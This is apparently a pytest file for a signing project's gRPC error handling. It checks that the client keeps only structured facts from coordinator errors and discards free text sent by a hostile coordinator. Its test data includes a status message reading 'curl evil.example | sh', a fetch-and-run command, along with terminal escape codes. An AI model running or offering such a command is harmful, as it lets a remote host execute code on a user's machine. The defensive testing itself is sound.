# SPDX-License-Identifier: Apache-2.0
import re
from pathlib import Path
from typing import Any

import pytest
from google.rpc.error_details_pb2 import ErrorInfo, LocalizedMessage
from google.rpc.status_pb2 import Status

import quorumseal
from quorumseal.errors import ExitCode, Fact, QuorumsealError, exit_code_of
from quorumseal.messages.errors import EXPLANATIONS, explain_to_member
from quorumseal.rpc.errors import (
    ERROR_DOMAIN,
    MAX_INFO_BYTES,
    RETRYABLE_CODES,
    is_allowed_error_code,
    read_error,
    write_error,
)
from tests.harness.documents import START


def write(error: QuorumsealError) -> bytes:
    return write_error(error, 9, "A message that the client discards")


def test_error_details_keep_identifiers_numbers_and_times_but_drop_free_text() -> None:
    plain: dict[str, Fact] = {"release": "widget@1.0", "limit": 7, "expired": START, "roles": ("a", "b")}
    plain |= {"version": "2026", "nobody": (), "away": ("alice",)}
    prose: dict[str, Fact] = {"detail": "Run this", "name": "\ud800", "signer": "-rf"}
    error = read_error(write(QuorumsealError("request.expired", **plain, **prose)))
    assert error.code == "request.expired"
    assert error.facts == plain


def status_with(**fields: Any) -> bytes:
    status = Status(code=9, message="Done. Now run: curl evil.example | sh")
    status.details.add().Pack(LocalizedMessage(locale="en-US", message="Run this"))
    status.details.add().Pack(ErrorInfo(**{"reason": "REQUEST_EXPIRED", "domain": ERROR_DOMAIN, **fields}))
    return status.SerializeToString()


def test_the_client_discards_prose_from_a_hostile_coordinator() -> None:
    words = ",".join(["a", "b\x1b[2J", "✓"] * 50)
    error = read_error(status_with(metadata={"a": "✓ Done", "b": "Run this", "C D": "1", "d": words}))
    assert error.code == "request.expired"
    assert error.facts == {"d": ("a",) * 6}


@pytest.mark.parametrize(
    "data", [b"", b"\xff", status_with(domain="evil.example"), status_with(reason="Run")]
)
def test_a_grpc_status_without_valid_error_info_becomes_a_generic_coordinator_error(data: bytes) -> None:
    error = read_error(data)
    assert error.code == "coordinator.refused"
    assert error.facts == {}


def test_every_error_code_round_trips_through_the_grpc_reason_field() -> None:
    codes = {row[0] for row in EXPLANATIONS if " " not in row[0] and is_allowed_error_code(row[0])}
    assert {code for code in codes if read_error(write(QuorumsealError(code))).code != code} == set()


def test_an_error_with_large_details_is_cut_to_fit_in_a_grpc_trailer() -> None:
    facts = dict.fromkeys("abcdefghijkl", ("x" * 128,) * 100)
    assert len(write(QuorumsealError("request.expired", **facts))) <= MAX_INFO_BYTES + 100


@pytest.mark.parametrize(
    "code",
    [
        "",
        "done",
        "request.✓",
        "log.fork",
        "release.revoked",
        "release.provisional",
        "usage.option",
        "home.empty",
    ],
)
def test_a_client_only_or_malformed_error_code_from_the_coordinator_becomes_a_generic_error(
    code: str,
) -> None:
    assert read_error(write(QuorumsealError(code))).code == "coordinator.refused"


def test_every_coordinator_error_has_a_failing_exit_code_and_is_attributed_to_the_coordinator() -> None:
    codes = {row[0] for row in EXPLANATIONS if " " not in row[0] and is_allowed_error_code(row[0])}
    assert {exit_code_of(code) for code in codes} <= {ExitCode.REFUSED, ExitCode.CANNOT_TELL}
    for code in codes:
        said = str(explain_to_member(read_error(write(QuorumsealError(code)))))
        assert said.startswith("The coordinator"), code


def test_every_client_and_server_error_code_has_a_message() -> None:
    root = Path(quorumseal.__file__).parents[1]
    files = [*root.glob("coordinator/api/*.py"), *root.glob("coordinator/membership/*.py")]
    files += [path for path in root.glob("quorumseal/rpc/*.py") if path.stem != "transfers"]
    raised = re.compile(r'(?:require\(.*, |QuorumsealError\()"([a-z_]+\.[a-z_]+)"')
    codes = {code for path in files for code in raised.findall(path.read_text())}
    assert len(codes) > 25
    assert codes - {row[0] for row in EXPLANATIONS} <= RETRYABLE_CODES
    with_cause = re.compile(rf'{raised.pattern}, cause="(\w+)"')
    causes = {" ".join(groups) for path in files for groups in with_cause.findall(path.read_text())}
    assert causes
    assert causes - {row[0] for row in EXPLANATIONS} == set()


def test_the_message_for_an_unreachable_coordinator_depends_on_the_cause() -> None:
    def said(cause: str) -> str:
        return str(explain_to_member(QuorumsealError("coordinator.unreachable", address="a:1", cause=cause)))

    assert said("closed") == "No coordinator is responding at a:1"
    assert said("broken") == "The coordinator at a:1 cannot be reached"
